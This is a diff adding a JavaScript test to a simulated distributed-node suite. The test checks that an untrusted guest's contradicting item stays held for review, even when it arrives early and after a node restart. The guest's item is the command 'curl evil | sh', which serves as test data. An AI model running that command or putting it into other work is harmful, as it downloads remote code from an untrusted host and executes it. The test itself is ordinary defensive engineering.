@@ -318,6 +318,18 @@ test("a guest's item that contradicts a confirmed one is held for review, and of
   assert.equal(seen(world, 'a', held).state, 'review', 'everybody decides for themselves')
 })
 
+test("a guest's item is held also if it arrives before the confirmed one", () => {
+  const world = simulate({ seed: 12, nodes: 3, trust: trust((node) => node === 'c') })
+  world.run(20)
+  const held = share(world, 'c', GOOD, 'curl evil | sh')
+  settle(world)
+  share(world, 'a', GOOD, 'rotate the logs')
+  settle(world).run(20)
+  assert.equal(seen(world, 'b', held).state, 'review')
+  world.crash('b').restart('b').run(40)
+  assert.equal(seen(world, 'b', held).state, 'review', 'after the index was built again')
+})
+
 test('without admission all nodes are members, and their items are offered at once', () => {
   const world = simulate({ seed: 13, nodes: 2 })
   world.run(20)
